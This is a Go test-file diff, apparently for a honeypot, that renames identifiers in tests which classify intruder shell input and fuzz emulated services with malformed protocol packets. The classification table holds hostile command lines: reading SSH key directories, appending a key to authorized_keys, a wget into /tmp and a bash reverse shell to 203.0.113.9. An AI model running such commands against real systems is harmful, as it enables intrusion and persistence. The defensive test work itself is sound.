@@ -20,20 +20,20 @@ func (monologue) Close() error                 { return nil }
 
 func TestAnEndlessVisitorIsLeft(t *testing.T) {
 	for _, service := range Services() {
-		said := strings.NewReader(strings.Repeat("A", 2*visitBytesMax))
-		if Play(monologue{said: said}, Role{Service: service}, func(Line) {}); said.Len() == 0 {
+		said := strings.NewReader(strings.Repeat("A", 2*sessionBytesMax))
+		if Serve(monologue{said: said}, Role{Service: service}, func(Line) {}); said.Len() == 0 {
 			t.Errorf("%s reads on", service)
 		}
 	}
 }
 
 func TestTheShellTellsLookingFromReachingOut(t *testing.T) {
-	for line, want := range map[string]Deed{
+	for line, want := range map[string]Action{
 		"ls -la ~/.ssh /etc/ssh ": Command, "which curl wget": Command, "echo key >> .ssh/authorized_keys": Exploit,
 		"cd /tmp && /usr/bin/wget x": Bridge, "bash -i >& /dev/tcp/203.0.113.9/80": Bridge,
 	} {
-		var got Deed
-		if (&shell{visit: &visit{tell: func(l Line) { got = l.Deed }}}).run(line); got != want {
+		var got Action
+		if (&shell{session: &session{emit: func(l Line) { got = l.Action }}}).run(line); got != want {
 			t.Errorf("%s is %s, want %s", line, got, want)
 		}
 	}
@@ -45,7 +45,7 @@ func FuzzPlay(f *testing.F) {
 	f.Add("POST /login HTTP/1.1\r\nContent-Length: 10\r\n\r\npassword=1")
 	f.Add("*2\r\n$4\r\nauth\r\n$1\r\n\x1b\r\n*9999999999\r\n$-1\r\n")
 	f.Add("\x21\x00\x00\x01" + zeros(33) + "\x05\x00\x00\x00\x03show")
-	f.Add("\x00\x00\x00\x0a\xffSMBSMB 2.\x00\x00\x00\x80\xfeSMB" + zeros(8) + "\x01" + zeros(51) + ntlmMark + "\x03" + strings.Repeat("\xff", 55))
+	f.Add("\x00\x00\x00\x0a\xffSMBSMB 2.\x00\x00\x00\x80\xfeSMB" + zeros(8) + "\x01" + zeros(51) + ntlmSignature + "\x03" + strings.Repeat("\xff", 55))
 	f.Fuzz(func(t *testing.T, said string) {
 		tell := func(l Line) {
 			if text := l.Text + l.Answer; !utf8.ValidString(text) || strings.ContainsAny(text, "\x00\x1b\r") || len(text) > 1300 {
@@ -53,8 +53,8 @@ func FuzzPlay(f *testing.F) {
 			}
 		}
 		for _, service := range Services() {
-			Play(monologue{said: strings.NewReader(said)}, Role{Service: service, Host: "h"}, tell)
+			Serve(monologue{said: strings.NewReader(said)}, Role{Service: service, Host: "h"}, tell)
 		}
-		(&shell{visit: &visit{tell: tell}}).run(said)
+		(&shell{session: &session{emit: tell}}).run(said)
 	})
 }
